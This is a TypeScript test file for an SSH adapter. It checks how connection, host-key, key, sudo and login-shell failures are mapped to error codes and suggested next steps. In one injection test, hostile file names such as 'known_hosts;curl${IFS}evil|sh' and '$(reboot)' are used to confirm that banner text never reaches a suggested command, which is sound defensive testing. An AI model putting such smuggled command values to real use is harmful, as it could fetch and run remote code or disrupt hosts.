/** @module-tag slow */
import { readFile, writeFile } from "node:fs/promises";
import { join } from "node:path";
import { afterEach, describe, expect, it } from "vitest";
import type { QuorateError } from "../../src/base/errors/errors.ts";
import type { SshTarget } from "../../src/adapters/host/ssh/ssh-target.ts";
import { openSshShell } from "../../src/adapters/host/ssh/ssh-host.ts";
import { fails, fakeSsh, type FakeSsh } from "./fake-ssh.ts";

const target: SshTarget = {
  kind: "ssh",
  host: "db1",
  user: "ann",
  port: undefined,
  identity: undefined,
  jump: undefined,
  ports: "direct",
  become: "none",
};

let fake: FakeSsh | undefined;
afterEach(async () => {
  await fake?.remove();
});

/** The error of a script that is run on a host with these fake programs. */
async function failure(
  made: Promise<FakeSsh>,
  change: Partial<SshTarget> = {},
  password?: string,
): Promise<QuorateError> {
  fake = await made;
  const sudoPassword = password === undefined ? undefined : async () => ({ reveal: () => password });
  const shell = openSshShell(
    "b",
    { ...target, ...change },
    { environment: fake.environment, sudoPassword, connectSeconds: 1 },
  );
  const reason = await shell.run({ script: "echo hello" }).then(
    () => undefined,
    (error: unknown) => error,
  );
  await shell.close();
  return reason as QuorateError;
}

describe("a failed ssh connection", () => {
  it.each([
    ["E_SSH_NAME", "ssh: Could not resolve hostname db1: Name or service not known"],
    [
      "E_SSH_NAME",
      "ssh: Could not resolve hostname jump: Temporary failure in name resolution\nkex_exchange_identification: Connection closed by remote host\nConnection closed by UNKNOWN port 65535",
    ],
    ["E_SSH_REFUSED", "ssh: connect to host 10.64.3.7 port 23: Connection refused"],
    ["E_SSH_TIMEOUT", "ssh: connect to host 10.64.3.7 port 22: Connection timed out"],
    ["E_SSH_TIMEOUT", "Connection timed out during banner exchange\nConnection to UNKNOWN port 65535 timed out"],
    ["E_SSH_NO_ROUTE", "ssh: connect to host 192.0.2.1 port 22: Network is unreachable"],
    ["E_SSH_NO_ROUTE", "ssh: connect to host 10.64.3.7 port 22: No route to host"],
    [
      "E_SSH_NOT_SSH",
      "kex_exchange_identification: Connection closed by remote host\nConnection closed by 10.64.3.1 port 8081",
    ],
    [
      "E_SSH_NOT_SSH",
      "kex_exchange_identification: read: Connection reset by peer\nConnection reset by 10.64.3.1 port 8082",
    ],
    [
      "E_SSH_NOT_SSH",
      "kex_exchange_identification: No SSH version received in first 1024 lines from server\nbanner exchange: Connection to 10.64.3.1 port 8084: invalid format",
    ],
    [
      "E_SSH_NOT_SSH",
      "Protocol major versions differ: 2 vs. 1\nbanner exchange: Connection to 10.64.3.1 port 8085: could not read protocol version",
    ],
    [
      "E_SSH_ALGORITHMS",
      "Unable to negotiate with 10.64.3.7 port 22: no matching key exchange method found. Their offer: curve25519-sha256",
    ],
    ["E_SSH_CONFIG", "command-line: line 0: Bad configuration option: nosuchthing"],
    ["E_SSH_CONFIG", "Can't open user config file /home/ann/nosuch: No such file or directory"],
    ["E_SSH_CONFIG", "Bad owner or permissions on /home/ann/.ssh/config"],
    ["E_SOCKET_PATH", "ControlPath too long ('/home/ann/.ssh/control/xxxxxxxx' >= 108 bytes)"],
    ["E_SSH_DENIED", "ann@10.64.3.7: Permission denied (publickey,password)."],
    ["E_SSH_DENIED", "Received disconnect from 10.64.3.7 port 22:2: Too many authentication failures"],
    ["E_SSH_PASSWORD_ONLY", "ann@10.64.3.7: Permission denied (password,keyboard-interactive)."],
    [
      "E_SSH_KEY_UNUSABLE",
      "@  WARNING: UNPROTECTED PRIVATE KEY FILE!  @\nPermissions 0644 for 'id' are too open.\nLoad key \"id\": bad permissions\nann@10.64.3.7: Permission denied (publickey).",
    ],
    ["E_SSH_HOST_KEY_UNKNOWN", "Host key verification failed."],
    [
      "E_SSH_HOST_KEY_UNKNOWN",
      "No ED25519 host key is known for 10.64.3.7 and you have requested strict checking.\nHost key verification failed.",
    ],
    ["E_HOST_UNREACHABLE", "a message that quorate does not know"],
  ])("is reported with %s: %s", async (code, message) => {
    const error = await failure(fakeSsh(fails(message)));
    expect(error.code).toBe(code);
    expect(error.message).toMatch(/^b: /);
    expect(error.details.where).toBe("db1");
  });

  it.each([
    ["a message that quorate does not know", "`ssh -l ann -p 2222 db1 true`"],
    ["command-line: line 0: Bad configuration option: nosuchthing", "`ssh -G -l ann -p 2222 db1`"],
    ["Unable to negotiate with 10.64.3.7 port 22", "`ssh -v -l ann -p 2222 db1`"],
  ])("has the destination in its next step: %s", async (message, command) => {
    expect((await failure(fakeSsh(fails(message)), { port: 2222 })).next).toContain(command);
  });

  it("is reported with ssh's message", async () => {
    const message = "ssh: connect to host 10.64.3.7 port 23: Connection refused";
    expect((await failure(fakeSsh(fails(message)))).details.found).toBe(message);
  });

  it("is reported with E_SSH_MISSING when ssh is not installed", async () => {
    fake = await fakeSsh("");
    const shell = openSshShell("b", target, { program: join(fake.folder, "absent"), environment: fake.environment });
    await expect(shell.run({ script: ":" })).rejects.toMatchObject({ code: "E_SSH_MISSING" });
  });

  it("is reported with E_SSH_TIMEOUT when the host does not respond in time", async () => {
    fake = await fakeSsh("sleep 600");
    const shell = openSshShell("b", target, { environment: fake.environment, connectPatience: 200 });
    await expect(shell.run({ script: ":" })).rejects.toMatchObject({ code: "E_SSH_TIMEOUT" });
  });
});

describe("a host key", () => {
  const config =
    "echo hostname 10.64.3.7; echo port 2222; echo proxyjump none; echo userknownhostsfile /home/ann/.ssh/known_hosts /home/ann/.ssh/known_hosts2";
  const changed = [
    "@    WARNING: REMOTE HOST IDENTIFICATION HAS CHANGED!     @",
    "The fingerprint for the ED25519 key sent by the remote host is",
    "SHA256:U3EGDkuo94OxRawEFkA62VyY/CfveZhnWCmX9SEXacc.",
    "Offending ED25519 key in /home/ann/.ssh/known_hosts:1",
    "Host key verification failed.",
  ].join("\n");

  it("that is unknown is reported with its fingerprint and the command to record it", async () => {
    const tools = {
      "ssh -G": config,
      "ssh-keyscan": 'echo "$4:$5 ssh-ed25519 AAAA"',
      "ssh-keygen":
        "cat >/dev/null; echo '256 SHA256:U3EGDkuo94OxRawEFkA62VyY/CfveZhnWCmX9SEXacc [10.64.3.7]:2222 (ED25519)'",
    };
    const error = await failure(fakeSsh(fails("Host key verification failed."), tools));
    expect(error.details.found).toBe("ED25519 SHA256:U3EGDkuo94OxRawEFkA62VyY/CfveZhnWCmX9SEXacc");
    expect(error.next).toContain("ssh -l ann db1 true");
  });

  it("that has changed is reported with both fingerprints", async () => {
    const tools = {
      "ssh -G": config,
      "ssh-keygen":
        "echo '# Host 10.64.3.7 found: line 1'; echo '10.64.3.7 ED25519 SHA256:recorded0000000000000000000000000000000000000'",
    };
    const error = await failure(fakeSsh(fails(changed), tools));
    expect(error.code).toBe("E_SSH_HOST_KEY_CHANGED");
    expect(error.details.found).toBe("SHA256:U3EGDkuo94OxRawEFkA62VyY/CfveZhnWCmX9SEXacc");
    expect(error.details.expected).toContain("SHA256:recorded");
    expect(error.next).toContain("ssh-keygen -R '[10.64.3.7]:2222' -f /home/ann/.ssh/known_hosts");
  });
});

describe("the next step in an error", () => {
  it.each(["/home/ann/.ssh/known_hosts;curl${IFS}evil|sh", "/tmp/evil", "$(reboot)"])(
    "contains no text from the host's banner: %s",
    async (file) => {
      const config = "echo hostname 10.64.3.7; echo port 22; echo userknownhostsfile /home/ann/.ssh/known_hosts";
      const banner = `REMOTE HOST IDENTIFICATION HAS CHANGED\nOffending ED25519 key in ${file}:1\nann@db1: Permission denied (publickey).`;
      const error = await failure(fakeSsh(fails(banner), { "ssh -G": config }));
      expect(error.code).toBe("E_SSH_HOST_KEY_CHANGED");
      expect(error.next).toMatch(/: ssh-keygen -R 10\.64\.3\.7$/);
    },
  );

  it("quotes special characters for the shell", async () => {
    const odd = "/home/ann/my keys/$(id)";
    const config = `echo hostname 10.64.3.7; echo port 22; echo 'hostkeyalias a;b'; echo identityfile '${odd}'`;
    const error = await failure(fakeSsh(fails("REMOTE HOST IDENTIFICATION HAS CHANGED"), { "ssh -G": config }));
    expect(error.next).toContain("ssh-keygen -R 'a;b'");
    const unknown = await failure(fakeSsh(fails("Host key verification failed."), { "ssh -G": config }), {
      identity: odd,
    });
    expect(unknown.next).toContain(`ssh -l ann -i '${odd}' db1 true`);
  });
});

describe("a refused key", () => {
  const denied = "ann@10.64.3.7: Permission denied (publickey).";
  const openSshKey = (cipher: string): string => {
    const length = Buffer.alloc(4);
    length.writeUInt32BE(cipher.length);
    const body = Buffer.concat([
      Buffer.from("openssh-key-v1\0"),
      length,
      Buffer.from(cipher),
      Buffer.alloc(40),
    ]).toString("base64");
    return `-----BEGIN OPENSSH PRIVATE KEY-----\n${body}\n-----END OPENSSH PRIVATE KEY-----\n`;
  };
  const fakeWithKey = async (cipher: string, agent = "exit 1"): Promise<FakeSsh> => {
    const made = await fakeSsh(fails(denied), {
      "ssh -G": 'echo user ann; echo identityfile "~/id"; echo identityfile "~/absent"',
      "ssh-keygen": 'echo "256 SHA256:abcdef ann@laptop (ED25519)"',
      "ssh-add": agent,
    });
    await writeFile(join(made.folder, "id"), openSshKey(cipher));
    return made;
  };

  it("is listed with its fingerprint", async () => {
    const error = await failure(fakeWithKey("none", 'echo "256 SHA256:fromagent ann@laptop (ED25519)"'));
    expect(error.code).toBe("E_SSH_DENIED");
    expect(error.details.found).toContain("agent: 256 SHA256:fromagent");
    expect(error.details.found).toContain("/id: 256 SHA256:abcdef");
  });

  it("that is encrypted and not in the agent is reported as unusable", async () => {
    const error = await failure(fakeWithKey("aes256-ctr"));
    expect([error.code, error.next]).toEqual(["E_SSH_KEY_UNUSABLE", expect.stringContaining("ssh-add")]);
  });

  it("that is encrypted but in the agent is reported as denied", async () => {
    expect((await failure(fakeWithKey("aes256-ctr", 'echo "256 SHA256:abcdef ann@laptop (ED25519)"'))).code).toBe(
      "E_SSH_DENIED",
    );
  });
});

describe("sudo", () => {
  const sudo = { become: "sudo" } as const;
  it.each([
    ["E_SUDO_PASSWORD_NEEDED", "sudo: a password is required"],
    ["E_SUDO_PASSWORD_NEEDED", "sudo: interactive authentication is required"],
    ["E_SUDO_PASSWORD_WRONG", "sudo: maximum 1 incorrect authentication attempts"],
    ["E_SUDO_REFUSED", "sudo: I'm sorry ann. I'm afraid I can't do that"],
    ["E_SUDO_TTY", "sudo: A terminal is required to authenticate"],
    ["E_SUDO_TTY", "sudo: sorry, you must have a tty to run sudo"],
    ["E_SUDO_REFUSED", "ann is not in the sudoers file."],
    ["E_SUDO_REFUSED", "Sorry, user ann is not allowed to execute '/bin/sh' as root on db1."],
  ])("that fails is reported with %s: %s", async (code, message) => {
    expect((await failure(fakeSsh("run", { sudo: `echo ${JSON.stringify(message)} >&2; exit 1` }), sudo)).code).toBe(
      code,
    );
  });

  it("that is not installed is reported with E_SUDO_REFUSED", async () => {
    expect((await failure(fakeSsh("echo \"env: 'sudo': No such file or directory\" >&2; exit 127"), sudo)).code).toBe(
      "E_SUDO_REFUSED",
    );
  });

  /** Like sudo -S -p PROMPT -- COMMAND: asks until the password is correct. */
  const asking = [
    'prompt=$3; shift 4; while :; do printf %s "$prompt" >&2; IFS= read -r answer || { echo "sudo: no password was provided" >&2; exit 1; }',
    '[ "$answer" = "correct horse" ] && exec "$@"; echo "Sorry, try again." >&2; done',
  ].join("\n");
  const withPassword = { become: "sudo-password" } as const;

  it("receives the password when it asks for it", async () => {
    fake = await fakeSsh("run", { sudo: asking });
    const options = { environment: fake.environment, sudoPassword: async () => ({ reveal: () => "correct horse" }) };
    const shell = openSshShell("b", { ...target, ...withPassword }, options);
    expect((await shell.run({ script: "echo root here" })).stdout.toString()).toBe("root here\n");
    await shell.close();
  });

  it("does not receive the password on a command line", async () => {
    fake = await fakeSsh("run", { sudo: asking });
    const shell = openSshShell(
      "b",
      { ...target, ...withPassword },
      { environment: fake.environment, sudoPassword: async () => ({ reveal: () => "correct horse" }) },
    );
    await shell.run({ script: ":" });
    await shell.close();
    expect(await readFile(join(fake.folder, "argv"), "utf8")).not.toContain("correct horse");
  });

  it("does not cause a password prompt when it needs no password", async () => {
    let asked = 0;
    fake = await fakeSsh("run", { sudo: 'shift 4; exec "$@"' });
    const sudoPassword = async (): Promise<{ reveal(): string }> => {
      asked += 1;
      return { reveal: () => "x" };
    };
    const shell = openSshShell("b", { ...target, ...withPassword }, { environment: fake.environment, sudoPassword });
    expect((await shell.run({ script: "echo in" })).stdout.toString()).toBe("in\n");
    await shell.close();
    expect(asked).toBe(0);
  });

  it("is not used when the login is root", async () => {
    fake = await fakeSsh("run", { sudo: "exit 1", id: "echo 0" });
    const shell = openSshShell("b", { ...target, ...sudo }, { environment: fake.environment });
    expect((await shell.run({ script: "echo in" })).stdout.toString()).toBe("in\n");
    await shell.close();
  });

  it("receives a wrong password only once", async () => {
    const counting = asking.replace('[ "$answer"', 'echo x >>"$HOME/tries"; [ "$answer"');
    const error = await failure(fakeSsh("run", { sudo: counting }), withPassword, "wrong");
    expect(error.code).toBe("E_SUDO_PASSWORD_WRONG");
    expect(await readFile(join((fake as FakeSsh).folder, "tries"), "utf8")).toBe("x\n");
  });

  it("is answered when it puts the prompt into its own, as sudo-rs does", async () => {
    const framing = asking.replace("prompt=$3", 'prompt="[sudo: $3] Password: "');
    expect((await failure(fakeSsh("run", { sudo: framing }), withPassword, "wrong")).code).toBe(
      "E_SUDO_PASSWORD_WRONG",
    );
  });

  it("that takes no prompt is to be updated", async () => {
    const old = fakeSsh("run", { sudo: "echo invalid option provided >&2; exit 1" });
    expect((await failure(old, withPassword)).next).toContain("update sudo-rs");
  });

  it("fails with E_SUDO_PASSWORD_NEEDED when no password is available", async () => {
    expect((await failure(fakeSsh("run", { sudo: asking }), withPassword)).code).toBe("E_SUDO_PASSWORD_NEEDED");
  });
});

describe("the login shell", () => {
  it("that refuses the login is reported with its message", async () => {
    const error = await failure(fakeSsh("echo This account is currently not available.; exit 1"));
    expect([error.code, error.details.found]).toEqual(["E_LOGIN_SHELL", "This account is currently not available."]);
  });

  it("that prints without end is reported with E_LOGIN_SHELL", async () => {
    expect((await failure(fakeSsh("yes '[menu] press a key'"))).code).toBe("E_LOGIN_SHELL");
  });

  it("may print a greeting", async () => {
    fake = await fakeSsh("echo Welcome; echo Unauthorised use is prohibited. >&2; run");
    const shell = openSshShell("b", target, { environment: fake.environment });
    const answer = await shell.run({ script: "echo mine" });
    await shell.close();
    expect([answer.stdout.toString(), answer.stderr]).toEqual(["mine\n", ""]);
  });
});

it("reports a connection that was lost after it was established with E_HOST_LOST", async () => {
  fake = await fakeSsh("run");
  const shell = openSshShell("b", target, { environment: fake.environment });
  await shell.run({ script: ":" });
  const lost = shell.run({ script: "kill -KILL $$; sleep 5" });
  await expect(lost).rejects.toMatchObject({ code: "E_HOST_LOST" });
});
